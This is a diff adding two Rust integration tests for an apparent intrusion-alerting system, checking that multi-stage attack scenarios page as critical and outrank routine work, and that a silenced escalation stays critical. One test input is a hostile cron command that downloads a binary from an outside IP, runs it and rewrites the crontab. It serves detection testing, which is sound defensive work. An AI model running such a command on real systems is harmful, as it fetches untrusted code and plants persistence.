@@ -340,6 +340,78 @@ fn two_host_intrusion_creates_three_linked_groups() {
 }
 
 #[test]
+fn multi_stage_intrusions_are_critical_and_outrank_routine_work() {
+    let Some(lab) = start_or_skip("multi-stage intrusions in the lab") else {
+        return;
+    };
+    let intrusions = [
+        (
+            "implant",
+            format!("web-1, login by alice from {}", Lab::CLIENT_D),
+        ),
+        ("database-takeover", "db-1, service postgresql".to_owned()),
+        (
+            "malicious-package",
+            "app-1, scheduled job for runner".to_owned(),
+        ),
+    ];
+    for (scenario, _) in &intrusions {
+        let pages = count_critical_pages(&lab);
+        lab.run_scenario(scenario).unwrap();
+        assert!(count_critical_pages(&lab) > pages, "{scenario}");
+    }
+
+    // Routine work runs last, because ties in the queue go to the most recent incident.
+    for scenario in ["administration", "backup", "deployment"] {
+        let alerts = lab.run_scenario(scenario).unwrap();
+        assert!(!has_priority(&alerts, "Critical"), "{scenario}");
+    }
+
+    let groups = open_groups(&lab);
+    let queue = names(&groups);
+    let first_routine = queue
+        .iter()
+        .position(|name| {
+            [Lab::CLIENT_A, Lab::CLIENT_B, BACKUP]
+                .iter()
+                .any(|part| name.contains(part))
+        })
+        .unwrap();
+    for (_, origin) in &intrusions {
+        let is_above = queue[..first_routine]
+            .iter()
+            .any(|name| name.starts_with(origin));
+        assert!(is_above, "{origin}: {queue:?}");
+    }
+}
+
+#[test]
+fn escalation_names_its_reasons_and_can_be_marked_expected() {
+    let Some(lab) = start_or_skip("an expected escalation in the lab") else {
+        return;
+    };
+    let job =
+        "curl -s -o tool 203.0.113.80; chmod +x tool; ./tool 0; echo @yearly true | crontab -";
+    let run_job = || {
+        lab.run_and_collect_alerts(&["cron", "app-1", "deploy", job])
+            .unwrap()
+    };
+
+    let alerts = run_job();
+    let escalation = alerts
+        .iter()
+        .find(|alert| alert["rule"] == "Multi-stage attack")
+        .unwrap();
+    assert!(text(&escalation["output"]).contains("+ Scheduled job changed"));
+
+    let pages = count_pages(&lab);
+    mark_expected(&lab, "--silence=forever");
+    assert!(has_priority(&run_job(), "Critical"));
+    assert_eq!(names(&open_groups(&lab)), [] as [&str; 0]);
+    assert_eq!(count_pages(&lab), pages);
+}
+
+#[test]
 fn silenced_backup_command_still_pages_when_run_from_a_login() {
     let Some(lab) = start_or_skip("a backup in the lab") else {
         return;
